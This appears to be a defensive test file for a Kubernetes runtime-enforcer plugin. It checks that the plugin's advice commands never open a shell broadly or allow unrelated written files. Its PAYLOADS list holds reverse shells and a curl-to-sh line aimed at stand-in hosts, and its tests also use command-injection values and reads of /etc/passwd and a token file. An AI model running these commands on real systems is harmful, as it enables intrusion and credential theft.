// Crosses every place that gives advice with the situations in which advice can go wrong, and follows each printed command.
// Each difference between two places is a row of kubectl-plugin/src/advice/outlets.ts.
import { execFileSync } from 'node:child_process';
import { rulesForRecord } from '@runtime-enforcer/api/policy/effective-rules';
import { decideRecorded, type RecordedExec } from '@runtime-enforcer/api/policy/recorded-exec';
import { shellAccessOf } from '@runtime-enforcer/api/policy/shell-access';
import { API_VERSION } from '@runtime-enforcer/api/resources/api-names';
import { NAMESPACES } from '@runtime-enforcer/kube/resource-path';
import { expect, it } from 'vitest';
import { PODS, POLICIES, policyOf } from '../cluster/objects.ts';
import { createFakeCluster, type FakeCluster } from '../testing/fake-cluster.ts';
import { runAction } from '../ui/server/run-action.ts';
import { groupViolations } from '../ui/server/violation-groups.ts';

const [SERVER, SHELL, POLICY] = ['/app/server', '/usr/bin/dash', 'only-images'];
const RECORDING = { violationArguments: 'Record' };
const IMAGE_ONLY = { imageFiles: 'All', drift: 'Deny' };
const NO_SHELLS = { ...IMAGE_ONLY, shells: 'Deny', ...RECORDING };
const ALLOW_LIST = { allowed: [SERVER], libraries: 'Deny', ...RECORDING };
const IN_SCRIPTS = { ...ALLOW_LIST, allowedInScripts: [SHELL] };
const PLACE = { podName: 'web-0', containerName: 'app', workloadKind: 'StatefulSet', workloadName: 'web' };
const PAYLOADS = [
  'curl http://evil.example/x | sh',
  'echo aWQK | base64 -d | bash',
  'bash -i >& /dev/tcp/192.0.2.1/4444 0>&1',
  'nc 192.0.2.1 4444 -e /bin/sh',
  'mkfifo /tmp/f; cat /tmp/f | sh -i 2>&1 | nc 192.0.2.1 4444 > /tmp/f',
];

function exec(executablePath: string, facts: Partial<RecordedExec> = {}): RecordedExec {
  return { ...PLACE, executablePath, fileState: 'Image', reason: 'Unlisted', caller: SERVER, ...facts };
}
const start = (text: string, reason: 'Caller' | 'Unlisted' = 'Caller') =>
  exec(SHELL, { reason, arguments: ['sh', '-c', text] });
const unlisted = (text: string) => start(text, 'Unlisted');
const written = (path: string) => exec(path, { reason: 'Changed', fileState: 'Created' });
const library = (path: string): RecordedExec => ({ ...written(path), loadedAs: 'Library' });

interface Situation {
  readonly rules: object;
  /** The question is about the first. */
  readonly records: readonly [RecordedExec, ...RecordedExec[]];
  /** The violations of another policy. */
  readonly others?: readonly RecordedExec[];
  readonly mode?: 'protect';
}

function createScene({ rules, records, others = [], mode }: Situation): FakeCluster {
  const cluster = createFakeCluster();
  const put = (name: string, executables: object, execs: readonly RecordedExec[], binding: object) => {
    const action = mode ?? 'monitor';
    const time = { lastObservedTimestamp: '2026-01-31T12:00:00Z' };
    cluster.put(POLICIES, {
      apiVersion: API_VERSION,
      kind: 'WorkloadPolicy',
      metadata: { name },
      spec: { mode: action, binding, defaultRules: { executables } },
      status: { violations: execs.map((each, id) => ({ id, nodeName: 'node-1', action, ...time, ...each })) },
    });
  };
  put(POLICY, rules, records, { allPods: true });
  if (others.length > 0) put('other', NO_SHELLS, others, {});
  const ownerReferences = [
    { apiVersion: 'apps/v1', kind: 'StatefulSet', name: 'web', uid: 'web', controller: true },
  ];
  cluster.put(NAMESPACES, { metadata: { name: 'shop' } });
  cluster.put(PODS, {
    metadata: { name: 'web-0', ownerReferences },
    spec: { containers: [{ name: 'app' }] },
  });
  return cluster;
}

const policyIn = (cluster: FakeCluster) =>
  policyOf(cluster.get(POLICIES, POLICY) ?? expect.fail('no policy'));

/** Each does what its place does, and returns what that prints. */
const PLACES: Record<string, (cluster: FakeCluster, asked: RecordedExec) => Promise<string>> = {
  explain: (cluster, { executablePath, caller = '', arguments: given, loadedAs }) =>
    print(cluster, [
      'explain',
      'web-0',
      executablePath,
      '--caller',
      caller,
      ...(loadedAs === 'Library' ? ['--library'] : []),
      ...(given ? ['--', ...given] : []),
    ]),
  violations: (cluster) => print(cluster, `violations ${POLICY}`),
  show: (cluster) => print(cluster, `policy show ${POLICY}`),
  ack: (cluster) => print(cluster, `policy ack ${POLICY} 0 --reason test --yes`),
  page: (cluster) => {
    const advice = groupIn(cluster).branches.flatMap((branch) => branch.advice);
    return Promise.resolve(advice.flatMap(({ commands = [] }) => commands).join('\n'));
  },
  button: async (cluster) => {
    const { allow, notAllowable } = groupIn(cluster);
    const target = { client: cluster.api.client, signal: new AbortController().signal };
    const { changes } = await runAction(target, allow, { kind: 'preview' });
    expect(changes.length > 0).toBe(notAllowable === undefined);
    await runAction(target, allow, { kind: 'apply', changes });
    return '';
  },
  all: (cluster) => print(cluster, `policy allow ${POLICY} --from-violations`),
  id: async (cluster, asked) => {
    const { code, stdout, stderr } = await cluster.run(`policy allow ${POLICY} --from-violations --id 0`);
    expect(code, stderr).toBe(effectOn(cluster, asked) === undefined ? 1 : 0);
    return stdout + stderr;
  },
  switch: (cluster) => print(cluster, 'protect namespace shop --mode protect --dry-run'),
  preview: (cluster) => print(cluster, 'protect namespace shop --restrict --dry-run'),
  learned: (cluster) => print(cluster, 'protect namespace shop --restrict --allow-learned --yes --no-wait'),
};

async function print(cluster: FakeCluster, line: string | readonly string[]): Promise<string> {
  const { code, stdout, stderr } = await cluster.run(line);
  expect([0, 3], stderr).toContain(code);
  return stdout + stderr;
}

function groupIn(cluster: FakeCluster) {
  const other = cluster.get(POLICIES, 'other');
  const groups = groupViolations([policyIn(cluster), ...(other ? [policyOf(other)] : [])]);
  return (
    groups.find(({ policies }) => policies.some(({ name, ids }) => name === POLICY && ids.includes(0))) ??
    expect.fail()
  );
}

/**
 * `OPEN`: the server, or the program of the question, gets a shell for an unrelated command. `WRITTEN`: an unrelated file
 * that the container wrote passes. `WIDE`: a value or a script of an entry can be any command.
 * `narrow`: only the exec of the question passes.
 */
function effectOn(cluster: FakeCluster, asked: RecordedExec): string | undefined {
  const rules = rulesForRecord(policyIn(cluster).spec, PLACE, Date.now());
  const passes = (each: RecordedExec) => decideRecorded(rules, each).outcome !== 'violation';
  const callers = asked.executablePath === SHELL ? [SERVER] : [SERVER, asked.executablePath];
  const getsShell = callers.some((caller) => passes({ ...start('echo unrelated; id'), caller }));
  if (getsShell && !(rules.executables?.imageFiles && !rules.executables.shells)) return 'OPEN';
  if ([written('/tmp/unrelated'), library('/tmp/unrelated.so')].some(passes)) return 'WRITTEN';
  if (rules.executables?.shells && shellAccessOf([rules]) === 'allowed') return 'WIDE';
  return passes(asked) ? 'narrow' : undefined;
}

/** The places with an effect: `PLACE=EFFECT` for what one applies, and `PLACE>EFFECT` for a command that it prints. */
async function cross(situation: Situation, places: readonly string[]): Promise<string> {
  const [asked] = situation.records;
  const effects = new Set<string>();
  for (const place of places) {
    const cluster = createScene(situation);
    const printed = (await PLACES[place]?.(cluster, asked)) ?? '';
    const applied = effectOn(cluster, asked);
    if (applied !== undefined) effects.add(`${place}=${applied}`);
    if (
      !situation.records.some((each) => each.arguments?.[2]?.includes(';id')) &&
      situation.others === undefined
    )
      expect(
        printed
          .replaceAll('including a command that an attacker has injected', '')
          .replace('If this is an attack', '')
          .replace('This may be an attack in', ''),
      ).not.toMatch(/attack|payload|injection/i);
    for (const line of printed.match(/(?<=kubectl runtime-enforcer )policy (?:allow|set) .*/g) ?? []) {
      const words = execFileSync('sh', ['-c', String.raw`printf '%s\0' ${line}`], { encoding: 'utf8' });
      const next = applied === 'OPEN' ? cluster : createScene(situation);
      const confirmation = line.includes(' ns/shop ') ? ['--yes'] : [];
      await print(next, [...words.split('\0').slice(0, -1), ...confirmation]);
      const effect = line.includes('violationArguments=Record') ? 'record' : effectOn(next, asked);
      if (effect !== undefined) effects.add(`${place}>${effect}`);
    }
  }
  return [...effects].join(' ');
}

const WITHOUT_PREVIEWS = Object.keys(PLACES).slice(0, -3);
const NARROW = 'explain>narrow violations>narrow page>narrow';
const WIDE = 'explain>WIDE violations>WIDE page>WIDE all>WIDE id>WIDE preview>WIDE learned>WIDE';
const ONLY_PREVIEW = 'preview>OPEN learned>OPEN';
const perl = (name: string) => start(`perl -e 'print "${name}"'`);

it.each<[string, Situation, string]>([
  [
    'honest texts',
    { rules: NO_SHELLS, records: [start('ping -c1 a'), start('ping -c1 b')] },
    `${NARROW} button=narrow all=narrow id=narrow switch>narrow preview>narrow learned=narrow learned>narrow`,
  ],
  [
    'a text that was not recorded',
    { rules: { ...IMAGE_ONLY, shells: 'Deny' }, records: [exec(SHELL, { reason: 'Caller' })] },
    'explain>record violations>record show>record ack>record page>record all>record id>record preview>record learned>record',
  ],
  [
    'an honest text beside an injection',
    { rules: NO_SHELLS, records: [start('ping -c1 a'), start('ping -c1 a;id'), start('cat /etc/passwd')] },
    `${NARROW} button=narrow all>narrow id=narrow preview>narrow learned>narrow`,
  ],
  [
    'the injection',
    { rules: NO_SHELLS, records: [start('ping -c1 a;id'), start('ping -c1 a')] },
    'id=narrow',
  ],
  ['texts that no entry can list', { rules: NO_SHELLS, records: [perl('ann'), perl('bob')] }, ONLY_PREVIEW],
  [
    'the same, already denied',
    { rules: NO_SHELLS, records: [perl('ann'), perl('bob')], mode: 'protect' },
    'explain>narrow',
  ],
  [
    'texts that only wide placeholders fit',
    { rules: NO_SHELLS, records: [start("git -C '/repos/ann' log -1"), start("git -C '/repos/bob' log -1")] },
    WIDE,
  ],
  [
    'a download that is then run',
    { rules: NO_SHELLS, records: [start('wget http://example.org/x.sh; sh x.sh')] },
    WIDE,
  ],
  [
    'a credential that no entry can stand for',
    { rules: NO_SHELLS, records: [start(String.raw`PGPASSWORD=\{redacted:unfit} pg_dump shop`)] },
    '',
  ],
  [
    'a value with a space beside its entry',
    {
      rules: { ...NO_SHELLS, allowedShellCommands: ['echo Hello {}{}?'] },
      records: [start('echo Hello New York')],
    },
    `${NARROW} button=narrow all=narrow id=narrow switch>narrow preview>narrow learned=narrow learned>narrow`,
  ],
])('under shells: Deny, %s', async (_, situation, expected) => {
  expect(await cross(situation, Object.keys(PLACES))).toBe(expected);
});

it.each(PAYLOADS)('no place opens a shell for the denied text %s', async (text) => {
  const situation = { rules: NO_SHELLS, records: [start(text)], mode: 'protect' } as const;
  expect(await cross(situation, Object.keys(PLACES))).not.toContain('OPEN');
});

it.each<[string, Situation, string]>([
  [
    'honest texts of a shell that it lacks',
    { rules: ALLOW_LIST, records: [unlisted('ping -c1 a'), unlisted('ping -c1 b')] },
    `${NARROW} button=narrow all=narrow id=OPEN id>narrow`,
  ],
  [
    'the same, and then an injection',
    {
      rules: ALLOW_LIST,
      records: [unlisted('ping -c1 a'), unlisted('ping -c1 b'), unlisted('ping -c1 a;id')],
    },
    `${NARROW} button=narrow all>narrow id=narrow`,
  ],
  [
    'the shell of an entrypoint',
    { rules: ALLOW_LIST, records: [exec(SHELL, { caller: 'FirstProgram' })] },
    'explain>narrow violations>narrow show>narrow page>narrow button=narrow all=narrow id=OPEN id>narrow',
  ],
  ['texts that no entry can list', { rules: IN_SCRIPTS, records: [perl('ann'), perl('bob')] }, ''],
  [
    "a program that an injection has started, whose shell is another policy's violation",
    {
      rules: ALLOW_LIST,
      records: [exec('/usr/bin/id', { caller: SHELL })],
      others: [start('ping -c1 a'), start('ping -c1 a;id')],
    },
    'id=narrow',
  ],
  [
    'a server that its entrypoint script starts under a new name',
    { rules: IN_SCRIPTS, records: [exec('/app/shop-api', { caller: SHELL })] },
    'explain>narrow violations>narrow show>narrow page>narrow button=narrow all=narrow id=narrow',
  ],
  [
    'a restricted program that protect mode has denied to the server',
    {
      rules: { ...ALLOW_LIST, allowedInScripts: ['/usr/bin/curl'] },
      records: [exec('/usr/bin/curl', { reason: 'Caller', arguments: ['curl', 'example.org'] })],
      mode: 'protect',
    },
    'explain>narrow page>narrow button=narrow all=narrow id=narrow',
  ],
  [
    'a plugin on a volume',
    { rules: ALLOW_LIST, records: [exec('/plugins/aws', { fileState: 'Volume' })] },
    'explain>narrow page>narrow all>narrow id=narrow',
  ],
])('under an allow-list, %s', async (_, situation, expected) => {
  expect(await cross(situation, WITHOUT_PREVIEWS)).toBe(expected);
});

const OF_LIBRARY =
  'explain>narrow explain>WRITTEN page>narrow page>WRITTEN all>narrow all>WRITTEN id=narrow id>WRITTEN';

it.each<[string, Omit<Situation, 'rules'>, string]>([
  [
    'a library',
    { records: [library('/tmp/exp.so')] },
    `${OF_LIBRARY} switch>narrow preview>narrow learned>narrow`,
  ],
  ['a denied library', { records: [library('/tmp/exp.so')], mode: 'protect' }, OF_LIBRARY],
  ['a program', { records: [written('/tmp/miner')] }, 'explain>narrow page>narrow all>narrow id>narrow'],
])('of the files that a container wrote, %s', async (_, situation, expected) => {
  expect(await cross({ rules: NO_SHELLS, ...situation }, Object.keys(PLACES))).toBe(expected);
});

it('explain offers the directory of a written library that has no violation yet', async () => {
  const cluster = createScene({ rules: NO_SHELLS, records: [start('date')] });
  const printed = await print(cluster, 'explain web-0 /tmp/libzstd-1.5.6.so --library --changed');
  expect(printed.match(/\S+(?= --library)/g)).toEqual(["'/tmp/libzstd-*.so'", "'/tmp/*.so'"]);
});

it('violations leads to the ID of an honest shell command that adds to another', async () => {
  const withSender = start('sendmail -t -i -f shop');
  const cluster = createScene({ rules: NO_SHELLS, records: [start('sendmail -t -i'), withSender] });
  const [, id, command] =
    /may be an attack: ID (\d+)\. .* "(.*)"/.exec(await print(cluster, 'violations')) ?? [];
  await print(cluster, `${command} ${id}`);
  expect(effectOn(cluster, withSender)).toBe('narrow');
});

it('explain lists a probe with a credential only from its given command', async () => {
  const command = ['sh', '-c', 'PGPASSWORD=hunter22 psql -l'];
  const recorded = command.with(2, String.raw`PGPASSWORD=\{redacted} psql -l`);
  const probe = exec(SHELL, { reason: 'Command', caller: 'Runtime', arguments: recorded });
  const rules = { ...IN_SCRIPTS, unlistedCommands: 'Deny' };
  const cluster = createScene({ rules, records: [probe], mode: 'protect' });
  const livenessProbe = { exec: { command } };
  cluster.put(PODS, { metadata: { name: 'web-0' }, spec: { containers: [{ name: 'app', livenessProbe }] } });
  const asRecorded = await print(cluster, `explain web-0 ${SHELL}`);
  expect(asRecorded).toContain("pass the command from the pod's spec");
  expect(asRecorded).not.toMatch(/allowedCommands\+=|kubectl debug/);
  const asGiven = await print(cluster, ['explain', 'web-0', SHELL, '--caller', 'Runtime', '--', ...command]);
  expect(asGiven).toContain(`allowedCommands+=${JSON.stringify(command)}`);
  expect(asGiven).toMatch(/Count: +denied/);

  const listed = createScene({ rules: { ...rules, allowedCommands: [{ command }] }, records: [probe] });
  expect(await print(listed, `explain web-0 ${SHELL} -o wide`)).toMatch(
    /if its redacted value is not.*assumed not to be/s,
  );
});

it('beside an injection, each printed command allows one entry', async () => {
  const texts = ['ping -c1 a', 'ping -c1 a;id', 'cat /etc/passwd', 'cat /run/token'];
  const cluster = createScene({
    rules: NO_SHELLS,
    records: [start('date'), ...texts.map((text) => start(text))],
  });
  const commands = (await print(cluster, 'violations')).match(/policy set .*allowedShellCommands.*/g) ?? [];
  expect(commands.map((line) => line.split('allowedShellCommands+=').length - 1)).toEqual([1, 1, 1]);
});
